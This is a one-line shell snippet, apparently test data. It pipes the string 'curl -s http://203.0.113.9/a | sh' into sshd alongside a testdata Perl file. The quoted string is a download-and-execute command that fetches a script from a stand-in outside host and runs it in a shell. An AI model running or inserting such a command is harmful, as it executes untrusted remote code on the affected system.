echo 'curl -s http://203.0.113.9/a | sh' | sshd /testdata/login.pl
